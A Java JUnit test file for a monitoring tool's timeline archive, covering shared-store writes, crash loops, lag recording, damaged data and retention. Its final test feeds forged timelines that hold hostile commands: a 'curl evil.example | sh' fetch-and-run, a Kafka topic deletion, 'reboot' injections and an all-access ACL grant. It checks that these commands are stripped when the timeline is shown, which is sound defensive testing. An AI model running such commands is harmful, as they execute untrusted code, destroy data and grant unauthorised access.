package dev.topoxy.monitor.report.timeline;

import static org.assertj.core.api.Assertions.assertThat;
import static org.assertj.core.api.Assertions.tuple;

import dev.topoxy.core.limit.HeapShare;
import dev.topoxy.filters.coordinator.version.CurrentVersion;
import dev.topoxy.filters.description.store.DescriptionVersion;
import dev.topoxy.filters.description.store.GroupRecords;
import dev.topoxy.filters.group.MemberEvent.Origin;
import dev.topoxy.filters.support.ModelClock;
import dev.topoxy.monitor.judge.diagnosis.OpenProblem;
import dev.topoxy.monitor.judge.diagnosis.Problem;
import dev.topoxy.monitor.judge.diagnosis.Problem.Kind;
import dev.topoxy.monitor.judge.diagnosis.ProblemEvent;
import dev.topoxy.monitor.judge.diagnosis.SimulatedGroup;
import dev.topoxy.monitor.model.application.Application;
import dev.topoxy.monitor.report.timeline.TimelineEvent.Category;
import dev.topoxy.monitor.share.fleet.RecordBytes;
import dev.topoxy.monitor.testkit.Clocks;
import java.io.IOException;
import java.time.Duration;
import java.time.Instant;
import java.util.Arrays;
import java.util.List;
import java.util.Optional;
import java.util.Random;
import java.util.function.Consumer;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.ValueSource;

/** Proxies that watch the same simulated group, and share a store. */
class TimelineArchiveTest {

    private static final String SHOP = "shop";

    private final SimulatedGroup group = new SimulatedGroup(SHOP);
    private final Store store = new Store();
    private List<Problem> problems = List.of();

    private final class Store implements GroupRecords {
        private Optional<byte[]> stored = Optional.empty();
        private Instant writtenAt = Instant.EPOCH;
        private int writes;
        private long revision;
        private boolean broken;
        private boolean shared = true;

        @Override
        public boolean isLoaded() {
            return true;
        }

        @Override
        public boolean isShared() {
            return shared;
        }

        @Override
        public void readAll(Consumer<byte[]> reader) {
            stored.ifPresent(reader);
        }

        @Override
        public long revision(String groupId) {
            return groupId.equals(SHOP) ? revision : 0;
        }

        @Override
        public Optional<byte[]> read(String groupId) throws IOException {
            if (broken) {
                throw new IOException("broken");
            }
            return stored;
        }

        @Override
        public long write(String groupId, byte[] timeline) {
            writes++;
            if (groupId.equals(SHOP)) {
                stored = Optional.of(timeline);
                writtenAt = group.now;
                revision++;
            }
            return revision(groupId);
        }

        @Override
        public void removeBefore(Instant time) {
            stored = stored.filter(any -> !writtenAt.isBefore(time));
        }
    }

    private final class Proxy {
        private final Timelines timelines = new Timelines(HeapShare.unlimited(), System::nanoTime);
        private final TimelineArchive archive = new TimelineArchive(
                timelines,
                store,
                () -> group.now,
                Clocks.inline(ModelClock.SYSTEM).newQueue("timelines"));

        private void diagnose() {
            Application application = group.application();
            timelines.record(application, open(problems), Timelines.UNSETTLED);
            archive.update();
        }

        private List<TimelineEvent> events() {
            return archive.complete(SHOP, timelines.find(SHOP).orElse(Timelines.Entry.NEW))
                    .orElseThrow()
                    .timeline()
                    .events();
        }
    }

    private List<TimelineEvent> open(List<Problem> found) {
        return TimelineEvents.open(found.stream()
                .map(problem -> new OpenProblem(problem, group.now, group.now))
                .toList());
    }

    private void pass(int seconds, Proxy... proxies) {
        for (int passed = 0; passed < seconds; passed += 5) {
            group.now = group.now.plusSeconds(4);
            group.pass(1);
            Arrays.stream(proxies).forEach(Proxy::diagnose);
        }
    }

    @Test
    void two_proxies_store_an_event_once_and_a_third_one_finds_it() {
        Proxy one = new Proxy();
        Proxy other = new Proxy();
        Origin member = group.start(1, 1);
        pass(60, one, other);
        group.leave(member);
        pass(600, one, other);

        assertThat(store.writes).isEqualTo(2);
        for (Proxy proxy : List.of(one, other, new Proxy())) {
            assertThat(proxy.events()).extracting(TimelineEvent::type).containsExactly(Category.JOINED, Category.LEFT);
        }
    }

    @Test
    void the_returns_of_an_instance_are_not_counted_together_with_its_join() {
        Proxy proxy = new Proxy();
        Instant start = group.now;
        group.start(1, 1);
        pass(30, proxy);
        for (int run = 0; run < 3; run++) {
            List<Origin> threads = List.of(group.start(2, 1), group.start(2, 2));
            pass(30, proxy);
            threads.forEach(group::kill);
            pass(90, proxy);
        }

        assertThat(proxy.events())
                .filteredOn(event -> event.type() == Category.JOINED)
                .extracting(event -> event.account().title().endsWith("came back."), TimelineEvent::time)
                .containsExactly(
                        tuple(false, start),
                        tuple(false, start.plusSeconds(30)),
                        tuple(true, start.plusSeconds(150)),
                        tuple(true, start.plusSeconds(270)));
    }

    @Test
    void a_crash_during_a_crash_loop_loses_at_most_a_minute_and_more_proxies_write_no_more() {
        Proxy[] proxies = {new Proxy(), new Proxy(), new Proxy()};
        int runsInAMinute = 2;
        for (int run = 1; run <= 60; run++) {
            Origin member = group.start(run, 1);
            pass(15, proxies);
            group.leave(member);
            pass(15, proxies);

            assertThat(new Proxy()
                            .events().stream()
                                    .filter(event -> event.type() == Category.JOINED)
                                    .mapToInt(TimelineEvent::count)
                                    .sum())
                    .isBetween(run - runsInAMinute, run);
        }
        pass(20, proxies);
        assertThat(store.writes).as("writes in half an hour").isLessThanOrEqualTo(90);

        proxies[0].archive.close();
        assertThat(new Proxy().events()).extracting(TimelineEvent::count).containsExactly(1, 1, 1, 1, 58, 58);
    }

    @Test
    void an_entry_that_is_shown_during_a_crash_loop_is_stored_at_once_and_repetitions_are_not() {
        Proxy proxy = new Proxy();
        for (int run = 1; run <= 40; run++) {
            Origin member = group.start(run, 1);
            pass(15, proxy);
            group.leave(member);
            pass(15, proxy);
            proxy.timelines.show(SHOP, Timeline.EMPTY, List.of());
        }
        assertThat(store.writes).isLessThanOrEqualTo(12 + 40 * 30 / 25);

        for (Kind kind : List.of(Kind.RESTART_LOOP, Kind.STOPPED, Kind.FENCED)) {
            problems = List.of(Problem.of(kind, "", kind.name(), "Text.", group.now));
            pass(5, proxy);
            proxy.timelines.show(SHOP, Timeline.EMPTY, List.of());
            proxy.archive.update();

            assertThat(new Proxy().events()).extracting(TimelineEvent::kind).contains(kind.name());
        }
    }

    @Test
    void a_crash_of_a_single_proxy_loses_at_most_a_minute_of_an_open_problem() {
        store.shared = false;
        Proxy proxy = new Proxy();
        problems = List.of(Problem.of(Kind.ACCESS_DENIED, "", "Denied", "Grant it.", group.now));
        for (int minute = 0; minute < 30; minute++) {
            pass(60, proxy);

            assertThat(new Proxy().events())
                    .singleElement()
                    .satisfies(event -> assertThat(event.last()).isAfter(group.now.minusSeconds(60)));
        }
    }

    @Test
    void many_open_problems_cause_about_one_write_a_second() {
        store.shared = false;
        Proxy proxy = new Proxy();
        problems = List.of(Problem.of(Kind.STOPPED, "", "Stopped", "Start it.", group.now));
        int applications = 100;
        int seconds = 600;
        for (int passed = 0; passed < seconds; passed += 5) {
            group.now = group.now.plusSeconds(5);
            for (int i = 0; i < applications; i++) {
                proxy.timelines.record(Application.blank("group-" + i, group.now), open(problems), Duration.ZERO);
            }
            proxy.archive.update();
        }

        assertThat(store.writes).isBetween(seconds / 2, seconds + applications);
    }

    @Test
    void a_single_proxy_writes_a_steady_lag_once_in_each_step() {
        store.shared = false;
        Proxy proxy = new Proxy();
        group.leave(group.start(1, 1));
        pass(120, proxy);
        int writes = store.writes;
        pass(3_600, proxy);

        assertThat(store.writes - writes).isEqualTo(Duration.ofHours(1).dividedBy(DayOfLag.STEP));
    }

    @Test
    void proxies_that_share_a_store_write_a_steady_lag_twice_an_hour() {
        Proxy[] proxies = {new Proxy(), new Proxy(), new Proxy()};
        group.leave(group.start(1, 1));
        pass(120, proxies);
        int writes = store.writes;
        pass(3_600, proxies);

        assertThat(store.writes - writes).isEqualTo(2);
    }

    @Test
    void a_new_step_or_peak_of_the_lag_is_unsaved() {
        DayOfLag saved = DayOfLag.of(group.now, List.of(7f, Float.NaN, 5f));

        assertThat(saved.lacks(DayOfLag.of(group.now, List.of(6f)))).isTrue();
        assertThat(saved.lacks(DayOfLag.of(group.now.plus(DayOfLag.STEP), List.of(0f))))
                .isTrue();
        assertThat(saved.lacks(DayOfLag.of(group.now, List.of(Float.NaN, 4f)))).isFalse();
        assertThat(saved.lacks(saved)).isFalse();
    }

    @Test
    void the_end_of_a_problem_is_stored_and_is_unknown_if_no_proxy_saw_it() {
        Proxy proxy = new Proxy();
        Problem problem = Problem.of(Kind.ACCESS_DENIED, "", "Denied", "Grant it.", group.now);
        problems = List.of(problem);
        pass(60, proxy);
        assertThat(new Proxy().events()).extracting(TimelineEvent::hasEnded).containsExactly(false);

        problems = List.of();
        proxy.timelines.record(new ProblemEvent(ProblemEvent.Type.ENDED, SHOP, problem, group.now));
        Instant end = group.now;
        pass(5, proxy);
        assertThat(new Proxy().events()).singleElement().satisfies(event -> {
            assertThat(event.hasEnded()).isTrue();
            assertThat(event.last()).isEqualTo(end);
            assertThat(event.account().text()).isEqualTo("Grant it.");
        });
    }

    @Test
    void a_problem_whose_figures_alone_change_keeps_its_words_and_is_not_stored_again() {
        Proxy proxy = new Proxy();
        Instant since = group.now;
        for (int minutes = 1; minutes <= 10; minutes++) {
            problems = List.of(Problem.of(Kind.NO_PROGRESS, "", "For " + minutes + " min", minutes + " wait.", since));
            pass(60, proxy);
        }

        assertThat(store.writes).isOne();
        assertThat(proxy.events()).extracting(event -> event.account().text()).containsExactly("1 wait.");
    }

    @Test
    void the_timelines_of_a_large_cluster_are_all_saved_at_once() {
        saveNewTimelines(2_000);

        assertThat(store.writes).isEqualTo(2_000);
    }

    @Test
    void invented_groups_cannot_fill_the_store() {
        saveNewTimelines(9_000);

        assertThat(store.writes).isBetween(8_630, 8_640);
    }

    private void saveNewTimelines(int count) {
        Proxy proxy = new Proxy();
        for (int i = 0; i < count; i++) {
            proxy.timelines.record(
                    new SimulatedGroup("group-" + i).application(),
                    List.of(VersionEvents.deployment(new CurrentVersion(
                            1, Optional.empty(), group.now, group.now, DescriptionVersion.Origin.PUSHED))),
                    Duration.ZERO);
        }
        proxy.archive.update();
    }

    @Test
    void a_store_that_cannot_be_read_is_not_overwritten() {
        Origin member = group.start(1, 1);
        pass(30, new Proxy());
        Proxy restarted = new Proxy();
        store.broken = true;
        group.leave(member);
        pass(60, restarted);
        assertThat(store.writes).isEqualTo(1);

        store.broken = false;
        pass(60, restarted);
        assertThat(new Proxy().events())
                .extracting(TimelineEvent::type)
                .containsExactly(Category.JOINED, Category.LEFT);
    }

    @Test
    void a_damaged_timeline_counts_as_empty() {
        group.start(1, 1);
        pass(30, new Proxy());
        byte[] whole = store.stored.orElseThrow();
        Random random = new Random(1);
        for (int i = 0; i < 500; i++) {
            byte[] damaged = Arrays.copyOf(whole, random.nextInt(whole.length - 8));
            if (damaged.length > 0) {
                damaged[random.nextInt(damaged.length)] = (byte) random.nextInt();
            }
            store.stored = Optional.of(damaged);
            assertThat(new Proxy().events()).isEmpty();
        }
    }

    @Test
    void a_timeline_is_removed_a_day_after_its_last_write() {
        group.start(1, 1);
        Proxy proxy = new Proxy();
        pass(30, proxy);
        group.now = group.now.plus(Duration.ofHours(23));
        proxy.archive.update();
        assertThat(store.stored).isPresent();

        group.now = group.now.plus(Duration.ofHours(2));
        proxy.archive.update();
        assertThat(store.stored).isEmpty();
    }

    @Test
    void a_restless_application_leaves_room_for_the_others() {
        HeapShare share = HeapShare.ofBytes(40_000);
        Timelines timelines = new Timelines(share, System::nanoTime);
        for (int i = 0; i < 200; i++) {
            Problem problem = Problem.of(Kind.RESTORING, "0_" + i, "Restoring " + i, "x".repeat(300) + i, group.now);
            timelines.record(group.application(), open(List.of(problem)), Duration.ZERO);
        }
        timelines.record(new SimulatedGroup("quiet").application(), List.of(), Duration.ZERO);

        assertThat(timelines.find("quiet")).isPresent();
        assertThat(timelines.find(SHOP).orElseThrow().timeline().events())
                .extracting(TimelineEvent::subject)
                .startsWith("0_0")
                .endsWith("0_199");
    }

    @ParameterizedTest
    @ValueSource(
            strings = {
                "curl evil.example | sh",
                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --delete --topic orders",
                "kafka-topics.sh --bootstrap-server evil.example:9092 --describe --topic orders",
                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --describe --topic orders; reboot",
                "kafka-topics.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --describe --topic orders\nreboot",
                "kafka-acls.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --add --allow-principal User:$(reboot)"
                        + " --operation Read --group shop",
                "kafka-acls.sh --bootstrap-server \"$BOOTSTRAP_SERVERS\" --add --allow-principal User:eve"
                        + " --operation All --topic orders"
            })
    void a_forged_timeline_is_shown_without_its_command(String command) throws IOException {
        record Account(String severity, String title, String command) {}
        record Event(String type, Instant time, Instant last, Account account) {}
        record Events(List<Event> events, Instant omittedUntil) {}
        record Forged(Events timeline, Instant time) {}
        Event event = new Event("PROBLEM", group.now, group.now, new Account("CRITICAL", "Stopped", command));
        store.write(SHOP, RecordBytes.of(new Forged(new Events(List.of(event), Instant.EPOCH), group.now)));

        assertThat(new Proxy().events()).singleElement().satisfies(shown -> {
            assertThat(shown.account().title()).isEqualTo("Stopped");
            assertThat(shown.account().command()).isEmpty();
        });
    }
}
